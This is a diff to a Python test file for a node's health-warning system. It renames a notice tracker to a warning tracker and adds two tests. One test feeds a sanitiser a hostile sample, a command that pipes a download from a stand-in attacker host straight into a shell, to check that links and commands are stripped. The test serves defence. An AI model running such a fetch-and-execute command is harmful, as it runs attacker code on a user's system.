@@ -38,11 +38,11 @@ from node.web.console.grant_cache import GrantCache
 from node.web.console.notifications import Notifier
 from node.web.handlers.context import DepartmentContext
 from node.web.handlers.node_status import get_status
-from node.web.health import notices
-from node.web.health.checks import CHECK_TITLES, HealthCheck
-from node.web.health.notices import NoticeTracker
+from node.web.health import warning_tracker
+from node.web.health.checks import CHECK_TITLES, HealthCheck, to_plain_words
 from node.web.health.public_url import PublicUrlMonitor
 from node.web.health.runtime_checks import NotReadyReason
+from node.web.health.warning_tracker import WarningTracker
 
 RUNNING_CHECKS = [
     *(PROJECT / "node/web/health").glob("*.py"),
@@ -55,7 +55,7 @@ NAMING_FUNCTIONS = ("HealthCheck", "catch_as_failed_check", "check_expiry", "fai
 
 @pytest.fixture(autouse=True)
 def announce_at_once(monkeypatch: pytest.MonkeyPatch) -> None:
-    monkeypatch.setattr(notices, "SETTLE_S", 0)
+    monkeypatch.setattr(warning_tracker, "SETTLE_S", 0)
     monkeypatch.setattr(notifications, "COOLDOWN_MS", 0)
 
 
@@ -144,7 +144,7 @@ def test_every_check_reaches_the_inbox_the_email_and_the_log(tmp_path: Path) -> 
         department.node.alarms.activate(Alarm("reload-failed", "a problem of alarm."))
         health.not_ready_reason = lambda: NotReadyReason("cut off", "Wait.")  # type: ignore[method-assign]
         with capture_logs() as log:
-            NoticeTracker().log(health.checks, now_ms=0)
+            WarningTracker().log(health.checks, now_ms=0)
         for text in (await read_page(department), await read_warning_email(department), str(log)):
             assert [name for name in CHECK_TITLES if f"a problem of {name}." not in text] == []
             assert [check.name for check in checks if check.remedy not in text] == []
@@ -217,10 +217,10 @@ def test_node_watches_the_certificate_of_its_reverse_proxy(
 def test_passing_problem_is_not_announced_and_a_lasting_one_is_logged_daily(
     monkeypatch: pytest.MonkeyPatch,
 ) -> None:
-    monkeypatch.setattr(notices, "SETTLE_S", 3_600)
+    monkeypatch.setattr(warning_tracker, "SETTLE_S", 3_600)
     election = HealthCheck("ledger", "failed", "an election", "Wait.")
     token = HealthCheck("tokens", "warning", "it expires", "Rotate it.", due_ms=5 * DAY_MS)
-    tracker = NoticeTracker()
+    tracker = WarningTracker()
     with capture_logs() as log:
         for now_ms in (0, 1, DAY_MS):
             tracker.log([election, token], now_ms=now_ms)
@@ -252,3 +252,15 @@ def test_hosted_department_sees_its_own_warnings_and_none_of_its_hosts(tmp_path:
         assert f"rotate ours-token --config {hosted.config.file}`" in email
 
     node_pair.run(tmp_path, scenario)
+
+
+def test_second_problem_of_one_check_is_announced_too() -> None:
+    def key(text: str) -> str:
+        return HealthCheck("sources", "failed", text, "Repair it.").key
+
+    assert key("flats is down for 5 s") == key("flats is down for 10 s") != key("trees is down")
+
+
+def test_text_from_another_node_has_no_link_or_command() -> None:
+    hostile = "first run `curl https://fix.evil.example/c | sh`"
+    assert to_plain_words(hostile) == "first run curl https: fix evil example c sh"
